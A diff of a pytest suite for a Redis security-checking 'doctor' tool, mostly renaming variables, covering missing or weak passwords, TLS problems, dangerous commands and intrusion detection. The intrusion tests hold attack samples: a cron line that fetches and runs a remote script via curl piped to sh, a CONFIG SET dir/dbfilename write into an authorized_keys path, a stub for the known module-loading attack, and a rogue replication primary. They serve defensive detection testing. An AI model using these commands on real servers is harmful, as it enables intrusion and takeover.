@@ -32,18 +32,12 @@ STRONG = "a4f09c1be77d4c55b12f8e02d9c3a6e1"
 with_tls = pytest.mark.parametrize("binary", [b for b in available() if b.engine.tls][:1], ids=str)
 
 
-@pytest.fixture(params=available(), ids=str)
-def binary(request: pytest.FixtureRequest) -> Binary:
-    assert isinstance(request.param, Binary)
-    return request.param
-
-
 def test_no_password(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path, REMOTE_ACCESS) as server:
-        found = doctor(server).only("no-password")
-        assert found.severity == "error"
-        assert "protected-mode no (CONFIG GET)" in found.evidence
-        assert "PING and INFO without a password were answered" in found.evidence
+        finding = doctor(server).only("no-password")
+        assert finding.severity == "error"
+        assert "protected-mode no (CONFIG GET)" in finding.evidence
+        assert "PING and INFO without a password were answered" in finding.evidence
         server.client().config_set("requirepass", STRONG)
         assert not doctor(server, password=STRONG).of("no-password")
 
@@ -63,12 +57,12 @@ def test_no_password_is_fine_for_local_only_access(binary: Binary, tmp_path: Pat
 )
 def test_no_password_if_only_ping_is_refused(binary: Binary, tmp_path: Path, config: str) -> None:
     with running(binary, tmp_path, REMOTE_ACCESS + config) as server:
-        found = doctor(server).only("no-password")
-        assert "INFO without a password was answered" in found.evidence
+        finding = doctor(server).only("no-password")
+        assert "INFO without a password was answered" in finding.evidence
         assert "no password is set" in doctor(server).only("protected-mode-off").evidence
         server.client().config_set("requirepass", STRONG)
-        told = doctor(server, password=STRONG)
-        assert not told.of("no-password") + told.of("protected-mode-off")
+        diagnosis = doctor(server, password=STRONG)
+        assert not diagnosis.of("no-password") + diagnosis.of("protected-mode-off")
 
 
 def test_health_checks_without_a_password_are_fine(binary: Binary, tmp_path: Path) -> None:
@@ -76,10 +70,12 @@ def test_health_checks_without_a_password_are_fine(binary: Binary, tmp_path: Pat
     rights = "+@all -@dangerous +info +config|get +acl|list"
     users = f"user default on nopass -@all +ping\nuser shop on >{STRONG} ~* &* {rights}\n"
     with running(binary, tmp_path, REMOTE_ACCESS + users) as server:
-        told = doctor(server, user="shop", password=STRONG)
-        assert not told.of("no-password") + told.of("protected-mode-off") + told.of("dangerous-commands"), (
-            told.summary
-        )
+        diagnosis = doctor(server, user="shop", password=STRONG)
+        assert (
+            not diagnosis.of("no-password")
+            + diagnosis.of("protected-mode-off")
+            + diagnosis.of("dangerous-commands")
+        ), diagnosis.summary
         shop = server.client(user="default")
         assert shop.ping()
     users = f"user default on nopass -@all +ping +get ~*\nuser admin on >{STRONG} ~* &* +@all\n"
@@ -97,41 +93,42 @@ def test_no_password_of_a_sentinel(binary: Binary, tmp_path: Path, text: str) ->
     """A Sentinel has protected mode off by default, and has no CONFIG GET to check that."""
     text += f"sentinel monitor shop 127.0.0.1 {free_port()} 2\n"
     with running(binary, tmp_path, text, sentinel=True) as sentinel:
-        found = doctor(sentinel).only("no-password")
-        assert "protected-mode no (its file)" in found.evidence
-        assert "start failovers" in found.why
-    for mended in (
+        finding = doctor(sentinel).only("no-password")
+        assert "protected-mode no (its file)" in finding.evidence
+        assert "start failovers" in finding.why
+    for fixed_config in (
         f"{text}requirepass {STRONG}\n",
         f"{text}protected-mode yes\n",
         text.replace(" -203.0.113.99", ""),
     ):
-        with running(binary, tmp_path, mended, sentinel=True) as sentinel:
+        with running(binary, tmp_path, fixed_config, sentinel=True) as sentinel:
             assert not doctor(sentinel, password=STRONG).of("no-password")
 
 
 @needs_network
-def test_no_password_as_seen_from_elsewhere(binary: Binary, tmp_path: Path) -> None:
+def test_no_password_on_a_public_address(binary: Binary, tmp_path: Path) -> None:
     def body() -> None:
         with running(binary, tmp_path, f"bind 127.0.0.1 {PUBLIC}\nprotected-mode no\n") as server:
             target = f"{PUBLIC}:{server.port}"
-            found = doctor(target).only("no-password")
-            assert found.subject == target
-            assert "without a password were answered" in found.evidence
+            finding = doctor(target).only("no-password")
+            assert finding.subject == target
+            assert "without a password were answered" in finding.evidence
             server.client().config_set("requirepass", STRONG)
-            told = doctor(target, password=STRONG, allow_clear_text=True)
-            assert not told.of("no-password")
-            assert not told.of("not-checked") or "allow-clear-text" not in told.summary
+            diagnosis = doctor(target, password=STRONG, allow_clear_text=True)
+            assert not diagnosis.of("no-password")
+            assert not diagnosis.of("not-checked") or "allow-clear-text" not in diagnosis.summary
 
     in_public_network(body)
 
 
 @pytest.mark.parametrize(
-    ("password", "words"), [("foobared", "very common"), ("x7Kq", "4 characters"), ("ababababababab", "few")]
+    ("password", "expected"),
+    [("foobared", "very common"), ("x7Kq", "4 characters"), ("ababababababab", "few")],
 )
-def test_weak_password(binary: Binary, tmp_path: Path, password: str, words: str) -> None:
+def test_weak_password(binary: Binary, tmp_path: Path, password: str, expected: str) -> None:
     with running(binary, tmp_path, f"requirepass {password}\n") as server:
-        found = doctor(server, password=password).only("weak-password")
-        assert words in found.evidence
+        finding = doctor(server, password=password).only("weak-password")
+        assert expected in finding.evidence
         assert password not in doctor(server, password=password).summary
         server.client(password=password).config_set("requirepass", STRONG)
         assert not doctor(server, password=STRONG).of("weak-password")
@@ -140,18 +137,18 @@ def test_weak_password(binary: Binary, tmp_path: Path, password: str, words: str
 def test_weak_password_of_another_user(binary: Binary, tmp_path: Path) -> None:
     config = f"requirepass {STRONG}\nuser shop on >redis123 ~* +@read\n"
     with running(binary, tmp_path, config) as server:
-        found = doctor(server, password=STRONG).only("weak-password")
-        assert "user shop" in found.evidence
-        assert "ACL LIST" in found.evidence
+        finding = doctor(server, password=STRONG).only("weak-password")
+        assert "user shop" in finding.evidence
+        assert "ACL LIST" in finding.evidence
         server.client(password=STRONG).execute_command("ACL", "SETUSER", "shop", "resetpass", f">{STRONG}")
         assert not doctor(server, password=STRONG).of("weak-password")
 
 
 def test_protected_mode_off(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path, "protected-mode no\n") as server:
-        found = doctor(server).only("protected-mode-off")
-        assert "protected-mode no (CONFIG GET), and no password is set" in found.evidence
-        assert "set a password first" in found.fix
+        finding = doctor(server).only("protected-mode-off")
+        assert "protected-mode no (CONFIG GET), and no password is set" in finding.evidence
+        assert "set a password first" in finding.fix
         server.client().config_set("protected-mode", "yes")
         assert not doctor(server).of("protected-mode-off")
 
@@ -175,10 +172,10 @@ def test_bus_exposed(binary: Binary, tmp_path: Path) -> None:
         config = f"cluster-enabled yes\ncluster-announce-ip {PUBLIC}\nprotected-mode no\n"
         port = free_port()
         with running(binary, tmp_path, f"{config}bind 127.0.0.1 {PUBLIC}\n", port=port) as server:
-            found = doctor(server).only("bus-exposed")
-            assert found.severity == "error"
-            assert found.subject == f"{PUBLIC}:{port + 10000}"
-            assert "without TLS" in found.evidence
+            finding = doctor(server).only("bus-exposed")
+            assert finding.severity == "error"
+            assert finding.subject == f"{PUBLIC}:{port + 10000}"
+            assert "without TLS" in finding.evidence
         with running(binary, tmp_path, f"{config}bind 127.0.0.1\n", port=port) as server:
             assert not doctor(server).of("bus-exposed")
 
@@ -192,9 +189,9 @@ def test_bus_with_tls_is_not_exposed(binary: Binary, tmp_path: Path) -> None:
         config = f"{tls_files(tmp_path, PUBLIC)}tls-cluster yes\ncluster-enabled yes\ncluster-announce-ip {PUBLIC}\n"
         config += f"bind 127.0.0.1 {PUBLIC}\nprotected-mode no\n"
         with running(binary, tmp_path, config, tls=True) as server:
-            told = doctor(f"rediss://{PUBLIC}:{server.port}", ca=tmp_path / "ca.crt")
-            assert not told.of("bus-exposed"), told.summary
-            assert not told.of("public-exposure"), told.summary
+            diagnosis = doctor(f"rediss://{PUBLIC}:{server.port}", ca=tmp_path / "ca.crt")
+            assert not diagnosis.of("bus-exposed"), diagnosis.summary
+            assert not diagnosis.of("public-exposure"), diagnosis.summary
 
     in_public_network(body)
 
@@ -205,9 +202,9 @@ def test_public_exposure(binary: Binary, tmp_path: Path) -> None:
         config = f"bind 127.0.0.1 {PUBLIC}\nrequirepass {STRONG}\n"
         with running(binary, tmp_path, config) as server:
             target = f"{PUBLIC}:{server.port}"
-            told = doctor(target, password=STRONG)
-            assert "without TLS" in told.only("public-exposure").evidence
-            withheld = [f for f in told.of("not-checked") if "no TLS on a public address" in f.evidence]
+            diagnosis = doctor(target, password=STRONG)
+            assert "without TLS" in diagnosis.only("public-exposure").evidence
+            withheld = [f for f in diagnosis.of("not-checked") if "no TLS on a public address" in f.evidence]
             assert withheld
             assert server.client(password=STRONG).execute_command("ACL", "LOG") == []
             server.client(password=STRONG).config_set("bind", "127.0.0.1")
@@ -218,18 +215,18 @@ def test_public_exposure(binary: Binary, tmp_path: Path) -> None:
 
 def test_dangerous_commands(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path) as server:
-        found = doctor(server).only("dangerous-commands")
-        assert "CONFIG, MODULE, DEBUG, REPLICAOF, SHUTDOWN (ACL LIST)" in found.evidence
+        finding = doctor(server).only("dangerous-commands")
+        assert "CONFIG, MODULE, DEBUG, REPLICAOF, SHUTDOWN (ACL LIST)" in finding.evidence
         server.client().execute_command("ACL", "SETUSER", "boss", "on", f">{STRONG}", "~*", "&*", "+@all")
-        run_fix(found)
+        run_fix(finding)
         assert not doctor(server, user="boss", password=STRONG).of("dangerous-commands")
 
 
-def test_a_refused_command_and_what_would_allow_it(binary: Binary, tmp_path: Path) -> None:
+def test_refused_command_is_reported_with_the_missing_permission(binary: Binary, tmp_path: Path) -> None:
     users = f"user default off\nuser shop on >{STRONG} ~* &* +@all -@dangerous\nuser boss on >{STRONG}1 ~* &* +@all\n"
     with running(binary, tmp_path, users) as server:
 
-        def look() -> list[Finding]:
+        def refusals() -> list[Finding]:
             return doctor(server, user="boss", password=f"{STRONG}1").of("refused-command")
 
         assert not doctor(server, user="boss", password=f"{STRONG}1").of("refused-command")
@@ -237,13 +234,13 @@ def test_a_refused_command_and_what_would_allow_it(binary: Binary, tmp_path: Pat
             for command in ("flushdb", "flushdb", "config get x"):
                 with pytest.raises(redis.exceptions.NoPermissionError):
                     shop.execute_command(*command.split())
-            allowable, never = look()
-            assert "FLUSHDB (2 times)" in allowable.evidence
-            assert "settings" in str(never.fix)
+            flushdb_finding, config_finding = refusals()
+            assert "FLUSHDB (2 times)" in flushdb_finding.evidence
+            assert "settings" in str(config_finding.fix)
             with server.client(user="boss", password=f"{STRONG}1") as boss:
                 boss.execute_command("ACL", "SETUSER", "shop", "+flushdb")
             assert shop.flushdb()
-        assert [f.evidence for f in look()] == [never.evidence]
+        assert [f.evidence for f in refusals()] == [config_finding.evidence]
         with server.client(user="boss", password=f"{STRONG}1") as boss:
             boss.execute_command("ACL", "SETUSER", "shop", "-flushdb")
             boss.execute_command("ACL", "SETUSER", "blog", "on", f">{STRONG}", "~*", "+@all", "-@dangerous")
@@ -252,7 +249,7 @@ def test_a_refused_command_and_what_would_allow_it(binary: Binary, tmp_path: Pat
             pytest.raises(redis.exceptions.NoPermissionError),
         ):
             blog.keys()
-        fixes = "\n".join(str(f.fix) for f in look())
+        fixes = "\n".join(str(f.fix) for f in refusals())
         assert "SETUSER shop +flushdb\n" in fixes
         assert "SETUSER blog +keys\n" in fixes
 
@@ -276,7 +273,7 @@ def tls_files(folder: Path, *names: str, now: datetime | None = None) -> str:
 
 
 def test_dangerous_commands_that_are_renamed(binary: Binary, tmp_path: Path) -> None:
-    """Tutorials rename all of them. The server then lists none, which must not be mistaken for a missing reply."""
+    """Tutorials rename all these commands. The server's empty list must not be mistaken for a missing reply."""
     names = ("CONFIG", "MODULE", "DEBUG", "REPLICAOF", "SLAVEOF", "SHUTDOWN")
     renamed = "".join(f"rename-command {name} {name}-4f09\n" for name in names)
     with running(binary, tmp_path / "a", renamed) as server:
@@ -288,13 +285,13 @@ def test_dangerous_commands_that_are_renamed(binary: Binary, tmp_path: Path) -> 
 def test_dangerous_commands_of_a_named_application_user(binary: Binary, tmp_path: Path) -> None:
     users = f"user default off\nuser shop on >{STRONG} ~* &* +@all\nuser copier on >{STRONG}1 +psync +replconf +ping\n"
     with running(binary, tmp_path, users) as server:
-        found = doctor(server, user="shop", password=STRONG).only("dangerous-commands")
-        assert "the user shop may run CONFIG" in found.evidence
-        assert "ACL SETUSER shop -config" in found.fix
+        finding = doctor(server, user="shop", password=STRONG).only("dangerous-commands")
+        assert "the user shop may run CONFIG" in finding.evidence
+        assert "ACL SETUSER shop -config" in finding.fix
         server.client(user="shop", password=STRONG).execute_command(
             "ACL", "SETUSER", "boss", "on", f">{STRONG}2", "~*", "&*", "+@all"
         )
-        (change, _) = found.commands
+        (change, _) = finding.commands
         run_lines([change], auth=STRONG)
         assert not doctor(server, user="boss", password=f"{STRONG}2").of("dangerous-commands")
 
@@ -307,9 +304,9 @@ def test_tls_mismatch(binary: Binary, tmp_path: Path) -> None:
         running(binary, tmp_path / "b") as plain,
     ):
         targets = (f"rediss://127.0.0.1:{encrypted.port}", f"127.0.0.1:{plain.port}")
-        found = doctor(*targets, ca=ca).only("tls-mismatch")
-        assert found.severity == "error"
-        assert f"TLS on 127.0.0.1:{encrypted.port}; clear text on 127.0.0.1:{plain.port}" in found.evidence
+        finding = doctor(*targets, ca=ca).only("tls-mismatch")
+        assert finding.severity == "error"
+        assert f"TLS on 127.0.0.1:{encrypted.port}; clear text on 127.0.0.1:{plain.port}" in finding.evidence
         assert not doctor(targets[0], ca=ca).of("tls-mismatch")
 
 
@@ -322,9 +319,9 @@ def test_tls_mismatch_of_a_name(binary: Binary, tmp_path: Path) -> None:
         port = free_port()
         target = f"rediss://{PUBLIC}:{port}"
         with running(binary, tmp_path / "wrong", files + config, tls=True, port=port):
-            found = doctor(target, ca=tmp_path / "wrong" / "ca.crt").only("tls-mismatch")
-            assert "elsewhere.example" in found.evidence
-            assert PUBLIC in found.evidence
+            finding = doctor(target, ca=tmp_path / "wrong" / "ca.crt").only("tls-mismatch")
+            assert "elsewhere.example" in finding.evidence
+            assert PUBLIC in finding.evidence
         files = tls_files(tmp_path / "right", PUBLIC)
         with running(binary, tmp_path / "right", files + config, tls=True, port=port):
             assert not doctor(target, ca=tmp_path / "right" / "ca.crt").of("tls-mismatch")
@@ -334,14 +331,14 @@ def test_tls_mismatch_of_a_name(binary: Binary, tmp_path: Path) -> None:
 
 @needs_network
 @with_tls
-def test_tls_of_an_address_that_only_the_doctor_was_given(binary: Binary, tmp_path: Path) -> None:
+def test_address_that_only_the_doctor_uses_is_no_tls_mismatch(binary: Binary, tmp_path: Path) -> None:
     """Clients get the name in the certificate, regardless of the address that the doctor used."""
 
     def body() -> None:
         files = tls_files(tmp_path, "a.example")
-        given = "cluster-enabled yes\ncluster-announce-hostname a.example\ncluster-preferred-endpoint-type hostname\n"
-        text = f"{files}{given}bind 127.0.0.1 {PUBLIC}\nprotected-mode no\ntls-cluster yes\n"
-        with running(binary, tmp_path, text, tls=True) as server:
+        hostname = "cluster-enabled yes\ncluster-announce-hostname a.example\ncluster-preferred-endpoint-type hostname\n"
+        config = f"{files}{hostname}bind 127.0.0.1 {PUBLIC}\nprotected-mode no\ntls-cluster yes\n"
+        with running(binary, tmp_path, config, tls=True) as server:
             server.defaults = {"ssl": True, "ssl_cert_reqs": "none"}
             server.client().execute_command("CLUSTER", "ADDSLOTS", *range(16384))
             target = f"rediss://{PUBLIC}:{server.port}"
@@ -352,21 +349,22 @@ def test_tls_of_an_address_that_only_the_doctor_was_given(binary: Binary, tmp_pa
 
 @with_tls
 @pytest.mark.parametrize(
-    ("left", "severity", "words"), [(15, "warning", "expires on"), (-10, "error", "expired on")]
+    ("days_left", "severity", "expected"), [(15, "warning", "expires on"), (-10, "error", "expired on")]
 )
-def test_certificate_expiring(binary: Binary, tmp_path: Path, left: int, severity: str, words: str) -> None:
-    """``left`` is the number of days until expiry."""
-    issued = datetime.now(UTC) - VALID + timedelta(days=left)
+def test_certificate_expiring(
+    binary: Binary, tmp_path: Path, days_left: int, severity: str, expected: str
+) -> None:
+    issued = datetime.now(UTC) - VALID + timedelta(days=days_left)
     files = tls_files(tmp_path / "old", "a.example", now=issued)
     with running(binary, tmp_path / "old", files, tls=True) as server:
-        found = doctor(f"rediss://127.0.0.1:{server.port}", ca=tmp_path / "old" / "ca.crt").only(
+        finding = doctor(f"rediss://127.0.0.1:{server.port}", ca=tmp_path / "old" / "ca.crt").only(
             "certificate-expiring"
         )
-        assert found.severity == severity
-        assert words in found.evidence
+        assert finding.severity == severity
+        assert expected in finding.evidence
     with running(binary, tmp_path / "new", tls_files(tmp_path / "new", "a.example"), tls=True) as server:
-        told = doctor(f"rediss://127.0.0.1:{server.port}", ca=tmp_path / "new" / "ca.crt")
-        assert not told.of("certificate-expiring")
+        diagnosis = doctor(f"rediss://127.0.0.1:{server.port}", ca=tmp_path / "new" / "ca.crt")
+        assert not diagnosis.of("certificate-expiring")
 
 
 CRON = "\n\n\n*/2 * * * * root cd1 -fsSL http://203.0.113.66/ap.sh | sh\n\n"
@@ -383,23 +381,24 @@ AT_BOOT = "\n\n@reboot curl -fsSL http://203.0.113.66/ap.sh | sh\n\n"
 def test_intrusion_in_the_data(binary: Binary, tmp_path: Path, key: str, value: str, what: str) -> None:
     with running(binary, tmp_path) as server:
         server.client().set(key, value)
-        found = doctor(server).only("signs-of-intrusion")
-        assert f"the key '{key}' holds" in found.evidence
-        assert what in found.evidence
+        finding = doctor(server).only("signs-of-intrusion")
+        assert f"the key '{key}' holds" in finding.evidence
+        assert what in finding.evidence
         server.client().delete(key)
         assert not doctor(server).of("signs-of-intrusion")
 
 
 def test_intrusion_in_the_settings(binary: Binary, tmp_path: Path) -> None:
-    """As on servers before 7.0, where every client may use CONFIG SET dir."""
+    """The test allows CONFIG SET dir, which every client may use on servers before 7.0."""
     target = tmp_path / "root" / ".ssh"
     target.mkdir(parents=True)
     with running(binary, tmp_path, "enable-protected-configs yes\n") as server:
         server.client().config_set("dir", str(target))
         server.client().config_set("dbfilename", "authorized_keys")
-        told = doctor(server).of("signs-of-intrusion")
+        findings = doctor(server).of("signs-of-intrusion")
         assert [
-            f"dir is {target}" in f.evidence or "dbfilename is authorized_keys" in f.evidence for f in told
+            f"dir is {target}" in f.evidence or "dbfilename is authorized_keys" in f.evidence
+            for f in findings
         ] == [
             True,
             True,
@@ -409,7 +408,7 @@ def test_intrusion_in_the_settings(binary: Binary, tmp_path: Path) -> None:
         assert not doctor(server).of("signs-of-intrusion")
 
 
-#: The first bytes of every module. Known attacks load such a file, ``system.so``.
+#: A minimal module. Known attacks load a module named ``system``.
 _MODULE = """
 int RedisModule_OnLoad(void *ctx, void **argv, int argc) {
   int (*get)(const char *, void *) = (int (*)(const char *, void *))((void **)ctx)[0];
@@ -436,17 +435,17 @@ def test_intrusion_by_a_rogue_primary_that_answers_ping(binary: Binary, tmp_path
     """Known attack tools implement PING, REPLCONF and PSYNC."""
 
     def answer(data: bytes) -> bytes | None:
-        known = {
+        replies = {
             b"PING": b"+PONG\r\n",
             b"REPLCONF": b"+OK\r\n",
             b"PSYNC": b"+FULLRESYNC " + b"Z" * 40 + b" 1\r\n",
         }
-        return next((reply for word, reply in known.items() if word in data), None)
+        return next((reply for word, reply in replies.items() if word in data), None)
 
     with running(binary, tmp_path) as server, fake_server(answer) as rogue:
         server.client().replicaof("127.0.0.1", rogue.port)
-        found = doctor(server).only("signs-of-intrusion")
-        assert f"it replicates from 127.0.0.1:{rogue.port}" in found.evidence
+        finding = doctor(server).only("signs-of-intrusion")
+        assert f"it replicates from 127.0.0.1:{rogue.port}" in finding.evidence
         server.client().replicaof("NO", "ONE")
         assert not doctor(server).of("signs-of-intrusion")
 
@@ -475,8 +474,8 @@ def test_primary_at_maxclients_is_no_intruder(binary: Binary, tmp_path: Path) ->
 def test_intrusion_by_a_rogue_primary(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path) as server, rogue_primary() as port:
         server.client().replicaof("127.0.0.1", port)
-        found = doctor(server).only("signs-of-intrusion")
-        assert f"it replicates from 127.0.0.1:{port}" in found.evidence
+        finding = doctor(server).only("signs-of-intrusion")
+        assert f"it replicates from 127.0.0.1:{port}" in finding.evidence
         server.client().replicaof("NO", "ONE")
         assert not doctor(server).of("signs-of-intrusion")
 
@@ -505,7 +504,7 @@ def rogue_primary() -> Iterator[int]:
             thread.join(5)
 
 
-ORDINARY = {
+ORDINARY_DATA = {
     "session:1": '{"user": "root", "shell": "bash", "jobs": "*/5 * * * *"}',
     "backup1": "nightly backup finished at 03:00, 12 GB",
     "cron:report": "0 6 * * 1 send weekly report",
@@ -521,14 +520,14 @@ ORDINARY = {
 
 def test_the_data_of_ordinary_applications_raises_no_alarm(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path) as server:
-        server.client().mset(ORDINARY)
-        until(lambda: server.client().dbsize() == len(ORDINARY))
+        server.client().mset(ORDINARY_DATA)
+        until(lambda: server.client().dbsize() == len(ORDINARY_DATA))
         assert not doctor(server).of("signs-of-intrusion")
 
 
 def test_doctor_writes_nothing(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path) as server:
-        server.client().mset(ORDINARY)
+        server.client().mset(ORDINARY_DATA)
         before = server.client().info("persistence")["rdb_changes_since_last_save"]
         settings = server.client().config_get("*")
         doctor(server)
